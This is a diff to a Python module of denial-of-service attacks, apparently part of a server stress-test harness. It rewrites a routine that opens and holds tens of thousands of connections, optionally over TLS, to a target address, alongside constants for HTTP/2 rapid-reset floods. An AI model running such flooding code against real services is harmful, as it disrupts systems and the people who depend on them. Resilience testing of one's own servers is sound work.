@@ -1,9 +1,12 @@
 """The attacks. `python -m flood.attacks NAME ADDRESS AUTHORITY TOKEN` makes one, in a process that yields to all others."""
 
 import asyncio
+import collections
+import concurrent.futures
 import contextlib
 import os
 import resource
+import socket
 import ssl
 import struct
 import sys
@@ -12,7 +15,7 @@ CONNECTIONS = 20_000
 RESETS = 100_000
 LARGE_CALLS = 200
 # So many connections are made at once.
-AT_ONCE = 500
+AT_ONCE = 16
 PATIENCE_SECONDS = 20
 PREFACE = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"
 HEADERS, RST_STREAM, SETTINGS = 1, 3, 4
@@ -29,19 +32,22 @@ class Target:
         return await asyncio.wait_for(asyncio.open_connection(host, port, ssl=tls), PATIENCE_SECONDS)
 
     async def many(self, says, tls=None):
-        """Keeps as many of the connections open as this process may."""
-        kept, most = [], resource.getrlimit(resource.RLIMIT_NOFILE)[0] - 2 * AT_ONCE
+        """Keeps as many of the connections open as this process may. Those of asyncio would take gigabytes."""
+        kept = collections.deque(maxlen=resource.getrlimit(resource.RLIMIT_NOFILE)[0] - 10 * AT_ONCE)
+        host, port = self.address.split(":")
 
-        async def some():
-            for _ in range(CONNECTIONS // AT_ONCE):
-                with contextlib.suppress(OSError, asyncio.TimeoutError):
-                    _, writer = await self.connect(tls)
-                    writer.write(says)
-                    kept.append(writer)
-                    if len(kept) > most:
-                        kept.pop(0).transport.abort()
+        def one(_):
+            with contextlib.suppress(OSError):
+                connection = socket.create_connection((host, port), PATIENCE_SECONDS)
+                connection = tls.wrap_socket(connection, server_hostname=host) if tls else connection
+                connection.sendall(says)
+                kept.append(connection)
+                return True
 
-        await asyncio.gather(*(some() for _ in range(AT_ONCE)))
+        with concurrent.futures.ThreadPoolExecutor(AT_ONCE) as threads:
+            made = list(threads.map(one, range(CONNECTIONS))).count(True)
+        if made < CONNECTIONS // 2:
+            sys.exit(f"only {made} connections were made")
 
     async def calls(self, count, metadata=(), **fields):
         from harness import wire
